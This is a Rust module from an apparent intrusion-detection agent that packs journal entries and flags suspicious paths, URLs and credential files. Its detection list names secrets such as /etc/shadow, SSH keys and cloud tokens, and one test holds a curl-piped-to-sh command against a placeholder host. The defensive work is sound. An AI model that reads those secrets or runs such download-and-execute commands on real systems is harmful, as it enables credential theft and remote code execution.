//! Journal entry helpers shared by agents and aggregators: origins, size limits, and heuristics for
//! finding signs of intrusion in paths and command lines.

use std::io::{Read as _, Write as _};
use std::net::IpAddr;

use base64::prelude::{BASE64_STANDARD, Engine as _};
use flate2::Compression;
use flate2::read::DeflateDecoder;
use flate2::write::DeflateEncoder;
use prost::Message as _;
use tiercel_alert::{Alert, CLUSTER_FIELD, FieldValue, Priority, Timestamp, split_cluster};

use crate::v1::{Activity, Container, JournalEntry, OriginFields, Relation, journal_entry};

/// Maximum encoded size of the entries in one [`Activity`].
pub const ACTIVITY_BYTES_MAX: usize = 32 << 10;

/// Maximum number of entries in one `Activity`.
pub const ACTIVITY_ENTRIES_MAX: usize = 400;

/// Maximum size of each string in an entry, so that any entry fits in an `Activity`.
pub const TEXT_BYTES_MAX: usize = 4 << 10;

/// Fits any valid pod name, or repository and tag.
const CONTAINER_TEXT_BYTES_MAX: usize = 384;

/// Maximum size of an encoded [`AgentResponse`](crate::v1::AgentResponse).
pub const RESPONSE_BYTES_MAX: usize = 64 << 10;

/// Maximum size of the encoded payload in an `AgentResponse`, leaving room for the ID and framing.
pub const RESPONSE_PAYLOAD_BYTES_MAX: usize = RESPONSE_BYTES_MAX - 64;

/// The output field that holds journal entries in the alert history. See [`pack`].
pub const ENTRIES_FIELD: &str = "activity.entries";

/// The rule name of the alert that an agent raises when a user flags a journal entry.
pub const FLAGGED_RULE: &str = "Activity flagged by a user";

/// How long before an attack a server's own changes are suspect. An attacker often makes the server
/// change its configuration first, and the alert comes when the change takes effect.
pub const SERVER_LOOKBACK_MICROS: u64 = 600_000_000;

/// Names of the files that a shell runs on startup or exit.
pub const SHELL_STARTUP_FILES: [&str; 11] = [
    ".bash_aliases",
    ".bash_login",
    ".bash_logout",
    ".bash_profile",
    ".bashrc",
    ".profile",
    ".zprofile",
    ".zshenv",
    ".zshrc",
    "bash.bashrc",
    "config.fish",
];

const CONFIG_EXTENSIONS: [&str; 11] = [
    "cfg",
    "cnf",
    "conf",
    "config",
    "gitconfig",
    "htaccess",
    "ini",
    "properties",
    "toml",
    "yaml",
    "yml",
];

const TEMPORARY_PREFIXES: [&str; 5] = ["/tmp/", "/var/tmp/", "/dev/shm/", "/memfd:", "memfd:"];

/// Directories where packages install programs. `update-motd.d` is included because its scripts run
/// on every login.
const SYSTEM_DIRECTORIES: [&str; 11] = [
    "/bin/",
    "/etc/update-motd.d/",
    "/lib/",
    "/lib64/",
    "/sbin/",
    "/usr/bin/",
    "/usr/lib/",
    "/usr/lib64/",
    "/usr/libexec/",
    "/usr/sbin/",
    "/usr/share/",
];

const URL_SCHEMES: [&str; 4] = ["http", "https", "ftp", "tftp"];

impl OriginFields {
    /// Extracts the fields that determine an alert's origin.
    pub fn from_alert(alert: &Alert) -> Self {
        let fields = alert.origin_fields().into_iter();
        Self {
            fields: fields
                .map(|(name, value)| (name.to_owned(), value.to_owned()))
                .collect(),
        }
    }

    /// Returns a placeholder alert that contains only this origin. Used for incident lookup, scope
    /// checks and the alert history, which all operate on alerts. The cluster comes from
    /// `hostname`, never from the fields.
    pub fn to_alert(&self, hostname: &str) -> Alert {
        let fields = self
            .fields
            .iter()
            .filter(|(name, _)| *name != CLUSTER_FIELD);
        let mut alert = Alert {
            time: Timestamp(0),
            rule: "activity".into(),
            priority: Priority::Debug,
            source: "syscall".into(),
            hostname: hostname.into(),
            output: "".into(),
            // Alert fields must be sorted by name, and the map already is.
            fields: fields
                .map(|(name, value)| {
                    (
                        name.as_str().into(),
                        FieldValue::Text(value.as_str().into()),
                    )
                })
                .collect(),
            tags: [].into(),
            processes: Vec::new(),
        };

        let (_, cluster) = split_cluster(hostname);
        if !cluster.is_empty() {
            alert.add_field(CLUSTER_FIELD, FieldValue::Text(cluster.into()));
        }
        alert
    }
}

impl Container {
    fn truncate(&mut self, bytes_max: usize) {
        for text in [
            &mut self.id,
            &mut self.name,
            &mut self.pod_namespace,
            &mut self.pod_name,
            &mut self.image,
            &mut self.image_digest,
        ] {
            truncate_with_ellipsis(text, bytes_max);
        }
    }
}

impl JournalEntry {
    /// Returns the fields that a journal search matches against.
    pub fn searchable_fields(&self) -> [&str; 8] {
        [
            &self.command_line,
            &self.exe_path,
            &self.exe_sha256,
            &self.script,
            &self.script_sha256,
            &self.server_client,
            &self.target,
            &self.resolution,
        ]
    }

    /// Truncates each string field that is longer than `bytes_max` bytes, and appends an ellipsis
    /// to it.
    pub fn truncate(&mut self, bytes_max: usize) {
        for text in [
            &mut self.user,
            &mut self.command_line,
            &mut self.exe_path,
            &mut self.exe_sha256,
            &mut self.script,
            &mut self.script_sha256,
            &mut self.server_client,
            &mut self.target,
            &mut self.resolution,
        ] {
            truncate_with_ellipsis(text, bytes_max);
        }
        if let Some(connection) = &mut self.connection {
            truncate_with_ellipsis(&mut connection.client, bytes_max);
            truncate_with_ellipsis(&mut connection.server, bytes_max);
        }
        if let Some(container) = &mut self.container {
            container.truncate(bytes_max.min(CONTAINER_TEXT_BYTES_MAX));
        }
    }

    /// Returns whether the process is in the incident's lineage, other than as its server or as
    /// part of login startup.
    pub fn is_involved(&self) -> bool {
        matches!(self.relation(), Relation::Descendant | Relation::Handoff)
    }

    /// Returns the reason for a gap. An entry of an unknown kind also reads as a gap.
    pub fn gap_reason(&self) -> &str {
        match journal_entry::Kind::try_from(self.kind) {
            Ok(_) => &self.target,
            Err(_) => "an entry was recorded by a newer release",
        }
    }

    /// Returns whether the executable and the script are both part of a container's image.
    pub fn is_from_image(&self) -> bool {
        self.is_installed && self.container.is_some()
    }

    /// Returns the path and hash of the executable and the script, skipping any that weren't
    /// hashed.
    pub fn hashed_files(&self) -> impl Iterator<Item = (&str, &str)> {
        [
            (&*self.exe_path, &*self.exe_sha256),
            (&*self.script, &*self.script_sha256),
        ]
        .into_iter()
        .filter(|(_, sha256)| is_sha256(sha256))
    }
}

/// Compresses and Base64-encodes entries so that the history can store them in an output field.
pub fn pack(entries: Vec<JournalEntry>) -> String {
    let activity = Activity {
        entries,
        ..Activity::default()
    };
    let mut encoder = DeflateEncoder::new(Vec::new(), Compression::fast());
    let write_result = encoder.write_all(&activity.encode_to_vec());
    let compressed = write_result.and_then(|()| encoder.finish());
    BASE64_STANDARD.encode(compressed.expect("writing to a Vec cannot fail"))
}

/// Reverses [`pack`]. Returns no entries if the input is invalid.
pub fn unpack(text: &str) -> Vec<JournalEntry> {
    let compressed = BASE64_STANDARD.decode(text).unwrap_or_default();
    let mut encoded = Vec::new();
    let read_result = DeflateDecoder::new(&*compressed).read_to_end(&mut encoded);

    let activity = read_result
        .ok()
        .and_then(|_| Activity::decode(&*encoded).ok());
    activity.unwrap_or_default().entries
}

/// If `text` is longer than `bytes_max` bytes, truncates it and appends an ellipsis.
pub fn truncate_with_ellipsis(text: &mut String, bytes_max: usize) {
    if text.len() > bytes_max {
        text.truncate(text.floor_char_boundary(bytes_max));
        text.push('…');
    }
}

/// Returns whether `text` is a hex-encoded SHA-256 hash.
pub fn is_sha256(text: &str) -> bool {
    text.len() == 64 && text.bytes().all(|byte| byte.is_ascii_hexdigit())
}

/// Returns whether `path` is in a directory where packages install programs. The hash of such a
/// program is unlikely to identify an intrusion. The location doesn't prove that the program is
/// harmless, because root can put any file there.
pub fn is_system_program(path: &str) -> bool {
    SYSTEM_DIRECTORIES
        .iter()
        .any(|directory| path.starts_with(directory))
}

/// Returns whether `path` is in a temporary directory or only in memory.
pub fn is_temporary_file(path: &str) -> bool {
    TEMPORARY_PREFIXES
        .iter()
        .any(|prefix| path.starts_with(prefix))
}

/// Returns whether `path` is named like a configuration file, and isn't temporary.
pub fn is_config_file(path: &str) -> bool {
    let extension = path.rsplit(['.', '/']).next().unwrap_or_default();
    CONFIG_EXTENSIONS.contains(&extension) && !is_temporary_file(path)
}

/// Returns whether `address` belongs to the host itself or to a private network.
pub fn is_internal_address(address: IpAddr) -> bool {
    match address.to_canonical() {
        address if address.is_loopback() || address.is_unspecified() => true,
        IpAddr::V4(address) => {
            let is_carrier_nat = matches!(address.octets(), [100, 64..=127, ..]);
            address.is_private() || address.is_link_local() || is_carrier_nat
        }
        IpAddr::V6(address) => address.is_unique_local() || address.is_unicast_link_local(),
    }
}

/// Returns the URLs in a command line. Only the schemes in `URL_SCHEMES` are recognized.
pub fn urls(command_line: &str) -> impl Iterator<Item = &str> {
    let words = command_line.split(|ch: char| ch.is_whitespace() || "'\"`;|<>()".contains(ch));
    words.filter_map(|word| {
        let separator = word.find("://")?;

        // The scheme may follow an option name, as in `--url=http://`.
        let before_scheme = word[..separator].trim_end_matches(|ch: char| ch.is_ascii_alphabetic());
        let has_host = word.len() > separator + "://".len();
        let is_known_scheme = URL_SCHEMES.contains(&&word[before_scheme.len()..separator]);
        (is_known_scheme && has_host).then(|| word[before_scheme.len()..].trim_end_matches('&'))
    })
}

/// Returns whether `path` is a well-known location for passwords, private keys or tokens. The
/// filename is checked first for speed, because the agent calls this function for every captured
/// `open` syscall.
pub fn is_secret_file(path: &str) -> bool {
    let Some((directory, name)) = path.rsplit_once('/') else {
        return false;
    };

    match name {
        "shadow" | "shadow-" | "gshadow" | "gshadow-" | "krb5.keytab" => directory == "/etc",
        ".env" | ".git-credentials" | ".my.cnf" | ".netrc" | ".npmrc" | ".pgpass" | ".pypirc"
        | ".vault-token" | "wp-config.php" => true,
        "credentials" => directory.ends_with("/.aws"),
        "config" => directory.ends_with("/.kube"),
        "config.json" => directory.ends_with("/.docker"),
        "credentials.db" | "application_default_credentials.json" => directory.ends_with("/gcloud"),
        "admin.conf" | "kubelet.conf" | "super-admin.conf" => directory == "/etc/kubernetes",
        "token" => directory.contains("/serviceaccount"),
        _ if name.starts_with("id_") => directory.ends_with("/.ssh") && !name.ends_with(".pub"),
        _ if name.starts_with("ssh_host_") => name.ends_with("_key"),
        _ => name.ends_with(".key") && !directory.starts_with("/usr/"),
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn entry_of_an_unknown_kind_is_an_explained_gap() {
        let entry = JournalEntry {
            kind: 100,
            target: "/etc/passwd".to_owned(),
            ..JournalEntry::default()
        };
        assert_eq!(entry.kind(), journal_entry::Kind::Gap);
        assert!(entry.gap_reason().contains("newer release"));
    }

    #[test]
    fn urls_end_at_shell_delimiters() {
        let command = "sh -c curl --url=http://a.test/x?y=1&z|sh; wget 'https://b.test/j' é://x http:// \
                       file:///etc (ftp://c.test/f)&";
        assert_eq!(
            Vec::from_iter(urls(command)),
            [
                "http://a.test/x?y=1&z",
                "https://b.test/j",
                "ftp://c.test/f"
            ]
        );
    }

    #[test]
    fn recognizes_secret_files() {
        for path in [
            "/etc/shadow",
            "/home/ann/.ssh/id_ed25519",
            "/etc/ssh/ssh_host_rsa_key",
            "/root/.aws/credentials",
            "/run/secrets/kubernetes.io/serviceaccount/..2026_12_30/token",
            "/etc/ssl/private/shop.key",
        ] {
            assert!(is_secret_file(path), "{path}");
        }
        for path in [
            "/home/ann/.ssh/id_ed25519.pub",
            "/etc/ssh/ssh_host_rsa_key.pub",
            "/home/ann/.ssh/config",
            "/usr/share/dns/root.key",
            "shadow",
        ] {
            assert!(!is_secret_file(path), "{path}");
        }
    }

    #[test]
    fn origin_fields_cannot_choose_a_cluster() {
        let fields = [(CLUSTER_FIELD.to_owned(), "prod".to_owned())].into();
        let forged = OriginFields { fields };
        assert_eq!(forged.to_alert("node-1@staging").cluster(), "staging");
        assert_eq!(forged.to_alert("node-1").cluster(), "");
    }

    #[test]
    fn origin_fields_preserve_alert_origin() {
        let pod = r#""k8s.ns.name": "shop", "k8s.pod.name": "cart-0", "container.name": "cart""#;
        for fields in [
            r#""origin.kind": "login", "origin.user": "ann", "origin.address": "192.0.2.7""#,
            r#""origin.kind": "service", "origin.name": "cron.service", "origin.entry": "x""#,
            pod,
            r#""k8smeta.ns.name": "shop", "k8smeta.pod.name": "cart-0""#,
            r#""container.name": "db", "container.id": "0123456789ab""#,
            r#""container.name": "happy_turing", "container.image.repository": "redis""#,
            r#""container.name": "host", "container.id": "host""#,
            "",
        ] {
            let json = format!(
                r#"{{"rule": "r", "priority": "Warning", "hostname": "web-1", "source": "syscall",
                    "output": "", "time": "2026-11-23T10:33:53Z", "output_fields": {{{fields}}}}}"#
            );
            let alert = Alert::from_falco_json(&json).unwrap();
            let placeholder = OriginFields::from_alert(&alert).to_alert("web-1");

            let origin = |alert: &Alert| alert.identity("agent", "web-1").origin;
            assert_eq!(origin(&placeholder), origin(&alert), "{fields}");
            assert_eq!(
                OriginFields::from_alert(&placeholder),
                OriginFields::from_alert(&alert)
            );
        }
    }
}
